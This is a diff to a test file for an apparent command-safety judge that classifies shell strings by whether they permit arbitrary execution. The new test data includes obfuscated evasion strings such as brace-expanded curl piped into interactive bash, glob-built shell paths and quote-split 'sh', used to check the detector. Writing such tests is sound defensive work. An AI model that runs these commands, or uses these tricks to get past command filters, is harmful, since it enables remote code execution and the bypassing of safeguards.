@@ -44,6 +44,11 @@ it.each([
   'A=$(cat /data/a); $A/run',
   '$(cat /data/a)',
   'eval "$A"',
+  '{curl,http://h/a}|{bash,-i}',
+  'fetch | /bin/{r..s}h',
+  'fetch | timeout {5,bash} -i',
+  'bash {/tmp/a,b}',
+  "s''h /tmp/job",
 ])('%s lets the application run any command', (text) => {
   expect(judge(['date', text])).toEqual({ shell: 'allowed', warns: true });
   expect(kindsOfOffers([text])).toEqual(['unlistable']);
@@ -54,6 +59,9 @@ it.each([
   '[ -f /etc/profile ] && . /etc/profile; tool',
   'cd /app && sh job.sh /tmp/a',
   '$JAVA_HOME/bin/java -version',
+  '${HOME}/../${APP}/run',
+  '{ mkdir /data/{a,b}; }',
+  `env SIZES='{"a":1,"b":2}' tool`,
   'wget -O /tmp/a http://h/; sh /app/read.sh /tmp/a',
 ])('%s does not', (text) => {
   expect(judge([text])).toEqual({ shell: 'limited', warns: false });
